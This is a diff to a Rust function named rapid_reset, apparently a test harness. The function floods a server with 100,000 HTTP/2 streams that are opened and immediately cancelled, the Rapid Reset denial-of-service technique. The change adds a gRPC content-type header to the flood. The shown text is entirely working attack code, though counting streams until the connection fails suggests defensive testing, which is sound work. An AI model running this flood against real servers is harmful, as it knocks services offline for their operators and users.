@@ -58,11 +58,11 @@ fn rapid_reset(address: &str) -> usize {
     let mut stream = TcpStream::connect(address).unwrap();
     stream.write_all(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n").unwrap();
     stream.write_all(&frame(SETTINGS, 0, 0, &[])).unwrap();
-    // HPACK for method POST, scheme http, path / and authority "a".
-    let head = [0x83, 0x86, 0x84, 0x01, 0x01, b'a'];
+    // HPACK for method POST, scheme http, path /, authority "a" and the content type.
+    let head = b"\x83\x86\x84\x01\x01a\x0f\x10\x10application/grpc";
     for number in 0..100_000 {
         let stream_id = 2 * number + 1;
-        let open = frame(HEADERS, END_HEADERS_AND_STREAM, stream_id, &head);
+        let open = frame(HEADERS, END_HEADERS_AND_STREAM, stream_id, head);
         let reset = frame(RST_STREAM, 0, stream_id, &CANCEL.to_be_bytes());
         if stream.write_all(&[open, reset].concat()).is_err() {
             return number as usize;
